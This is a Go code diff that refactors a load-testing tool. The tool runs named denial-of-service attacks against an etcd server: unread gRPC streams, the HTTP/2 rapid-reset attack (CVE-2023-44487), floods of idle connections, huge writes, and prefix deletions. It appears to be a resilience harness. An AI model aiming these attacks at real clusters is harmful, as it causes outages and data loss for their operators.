@@ -17,11 +17,6 @@ import (
 	"google.golang.org/protobuf/proto"
 )
 
-type attack struct {
-	name string
-	run  func(endpoint string)
-}
-
 // Duration of the attacks that do not end by themselves.
 const length = 10 * time.Second
 
@@ -31,51 +26,52 @@ const (
 	connections = 60
 )
 
-var attacks = []attack{
-	{"long-lists-untaken", untaken(rangeMethod, prefix("long/"), 20)},
-	{"sorted-lists-untaken", untaken(rangeMethod, sorted(prefix("long/")), 20)},
-	{"lists-of-many-untaken", untaken(rangeMethod, prefix("small/"), 20)},
-	{"range-streams-untaken", untaken("/etcdserverpb.KV/RangeStream", prefix("long/"), 20)},
-	{"snapshots-untaken", untaken("/etcdserverpb.Maintenance/Snapshot", nil, 20)},
-	{"hashes", untaken("/etcdserverpb.Maintenance/HashKV", nil, 20)},
-	{"defragmentations", untaken("/etcdserverpb.Maintenance/Defragment", nil, 5)},
-	{"watches-untaken", untaken(watchMethod, &pb.WatchRequest{RequestUnion: &pb.WatchRequest_CreateRequest{
+// loads are requests that are valid, but cost much.
+var loads = []attack{
+	{name: "long-lists-untaken", run: untaken(rangeMethod, prefix("long/"), 20)},
+	{name: "sorted-lists-untaken", run: untaken(rangeMethod, sorted(prefix("long/")), 20)},
+	{name: "lists-of-many-untaken", run: untaken(rangeMethod, prefix("small/"), 20)},
+	{name: "range-streams-untaken", run: untaken("/etcdserverpb.KV/RangeStream", prefix("long/"), 20)},
+	{name: "snapshots-untaken", run: untaken("/etcdserverpb.Maintenance/Snapshot", nil, 20)},
+	{name: "hashes", run: untaken("/etcdserverpb.Maintenance/HashKV", nil, 20)},
+	{name: "defragmentations", run: untaken("/etcdserverpb.Maintenance/Defragment", nil, 5)},
+	{name: "watches-untaken", run: untaken(watchMethod, &pb.WatchRequest{RequestUnion: &pb.WatchRequest_CreateRequest{
 		CreateRequest: &pb.WatchCreateRequest{Key: []byte("long/"), RangeEnd: []byte("long0"), StartRevision: 2, PrevKv: true},
 	}}, 20)},
-	{"calls-reset-at-once", resetAtOnce},
-	{"lists-repeated", inTime(20, func(ctx context.Context, c *clientv3.Client) {
+	{name: "calls-reset-at-once", run: resetAtOnce},
+	{name: "lists-repeated", run: inTime(20, func(ctx context.Context, c *clientv3.Client) {
 		c.Get(ctx, "long/", clientv3.WithPrefix())
 	})},
-	{"reads-of-the-past", inTime(40, func(ctx context.Context, c *clientv3.Client) {
+	{name: "reads-of-the-past", run: inTime(40, func(ctx context.Context, c *clientv3.Client) {
 		c.Get(ctx, "", clientv3.WithPrefix(), clientv3.WithRev(2000), clientv3.WithLimit(1))
 	})},
-	{"wide-conditions", inTime(20, func(ctx context.Context, c *clientv3.Client) {
+	{name: "wide-conditions", run: inTime(20, func(ctx context.Context, c *clientv3.Client) {
 		var conditions []clientv3.Cmp
 		for range 100 {
 			conditions = append(conditions, clientv3.Compare(clientv3.Version("small/"), ">", 0).WithPrefix())
 		}
 		c.Txn(ctx).If(conditions...).Then(clientv3.OpPut("x", "1")).Commit()
 	})},
-	{"writes-that-read-much", inTime(4, func(ctx context.Context, c *clientv3.Client) {
+	{name: "writes-that-read-much", run: inTime(4, func(ctx context.Context, c *clientv3.Client) {
 		operations := []clientv3.Op{clientv3.OpPut("x", "1")}
 		for range 100 {
 			operations = append(operations, clientv3.OpGet("long/", clientv3.WithPrefix()))
 		}
 		c.Txn(ctx).Then(operations...).Commit()
 	})},
-	{"large-puts", inTime(100, func(ctx context.Context, c *clientv3.Client) {
+	{name: "large-puts", run: inTime(100, func(ctx context.Context, c *clientv3.Client) {
 		c.Put(ctx, fmt.Sprintf("large/%p", c), strings.Repeat("x", 1_500_000))
 	})},
-	{"leases-that-end-together", inTime(100, func(ctx context.Context, c *clientv3.Client) {
+	{name: "leases-that-end-together", run: inTime(100, func(ctx context.Context, c *clientv3.Client) {
 		c.Grant(ctx, 12)
 	})},
-	{"compactions", inTime(4, func(ctx context.Context, c *clientv3.Client) {
+	{name: "compactions", run: inTime(4, func(ctx context.Context, c *clientv3.Client) {
 		if put, err := c.Put(ctx, "x", "1"); err == nil {
 			c.Compact(ctx, put.Header.Revision)
 		}
 	})},
-	{"silent-connections", silentConnections},
-	{"everything-deleted", func(endpoint string) {
+	{name: "silent-connections", run: silentConnections},
+	{name: "everything-deleted", run: func(endpoint string) {
 		c := connect(endpoint)
 		defer c.Close()
 		c.Delete(context.Background(), "small/", clientv3.WithPrefix())
@@ -142,6 +138,7 @@ func inTime(clients int, call func(context.Context, *clientv3.Client)) func(stri
 
 // untaken returns an attack that starts calls on many connections and never reads the responses.
 func untaken(method string, request proto.Message, calls int) func(string) {
+	message := encode(request)
 	return func(endpoint string) {
 		var open []net.Conn
 		for range connections {
@@ -151,22 +148,20 @@ func untaken(method string, request proto.Message, calls int) func(string) {
 			}
 			open = append(open, c)
 			for number := range calls {
-				if begin(framer, endpoint, method, uint32(2*number+1), request, method != watchMethod) != nil {
+				if begin(framer, endpoint, method, uint32(2*number+1), message, method != watchMethod) != nil {
 					break
 				}
 			}
 		}
 		time.Sleep(length)
-		for _, c := range open {
-			c.Close()
-		}
+		closeAll(open)
 	}
 }
 
 // resetAtOnce starts calls and resets their streams at once (CVE-2023-44487).
 func resetAtOnce(endpoint string) {
 	until := time.Now().Add(length)
-	request := prefix("small/")
+	request := encode(prefix("small/"))
 	var running sync.WaitGroup
 	for range 4 {
 		running.Go(func() {
@@ -190,18 +185,9 @@ func resetAtOnce(endpoint string) {
 }
 
 func silentConnections(endpoint string) {
-	var open []net.Conn
-	for range 10_000 {
-		c, err := net.DialTimeout("tcp", endpoint, time.Second)
-		if err != nil {
-			break
-		}
-		open = append(open, c)
-	}
+	open := openMany(endpoint, idle)
 	time.Sleep(time.Second)
-	for _, c := range open {
-		c.Close()
-	}
+	closeAll(open)
 }
 
 // dial opens an HTTP/2 connection with a flow-control window of 1 GiB.
@@ -221,27 +207,47 @@ func dial(endpoint string) (net.Conn, *http2.Framer, error) {
 }
 
 // begin sends the headers and the message of a request; ends closes the stream after it.
-func begin(framer *http2.Framer, endpoint, method string, stream uint32, request proto.Message, ends bool) error {
-	var headers bytes.Buffer
-	encoder := hpack.NewEncoder(&headers)
-	for _, field := range [][2]string{
-		{":method", "POST"}, {":scheme", "http"}, {":path", method}, {":authority", endpoint},
-		{"content-type", "application/grpc"}, {"te", "trailers"},
-	} {
-		encoder.WriteField(hpack.HeaderField{Name: field[0], Value: field[1]})
+func begin(framer *http2.Framer, endpoint, method string, stream uint32, message []byte, ends bool) error {
+	fields := headers(endpoint, method)
+	err := framer.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: fields, EndHeaders: true})
+	// A frame contains at most 16 KiB.
+	for err == nil && len(message) > 16_384 {
+		err = framer.WriteData(stream, false, message[:16_384])
+		message = message[16_384:]
 	}
-	err := framer.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: headers.Bytes(), EndHeaders: true})
 	if err != nil {
 		return err
 	}
-	message := make([]byte, 5)
-	if request != nil {
-		encoded, err := proto.Marshal(request)
-		if err != nil {
-			return err
-		}
-		message = append(message, encoded...)
-	}
-	binary.BigEndian.PutUint32(message[1:], uint32(len(message)-5))
 	return framer.WriteData(stream, ends, message)
+}
+
+// headers returns the encoded headers of a gRPC request, with further fields.
+func headers(endpoint, method string, more ...hpack.HeaderField) []byte {
+	var encoded bytes.Buffer
+	encoder := hpack.NewEncoder(&encoded)
+	for _, field := range append([]hpack.HeaderField{
+		{Name: ":method", Value: "POST"}, {Name: ":scheme", Value: "http"}, {Name: ":path", Value: method},
+		{Name: ":authority", Value: endpoint}, {Name: "content-type", Value: "application/grpc"},
+		{Name: "te", Value: "trailers"},
+	}, more...) {
+		encoder.WriteField(field)
+	}
+	return encoded.Bytes()
+}
+
+// encode returns a message as gRPC sends it. Without a message, it is empty.
+func encode(message proto.Message) []byte {
+	if message == nil {
+		return framed(nil)
+	}
+	encoded, err := proto.Marshal(message)
+	if err != nil {
+		panic(err)
+	}
+	return framed(encoded)
+}
+
+// framed adds gRPC's prefix with the length of a message.
+func framed(message []byte) []byte {
+	return append(binary.BigEndian.AppendUint32([]byte{0}, uint32(len(message))), message...)
 }
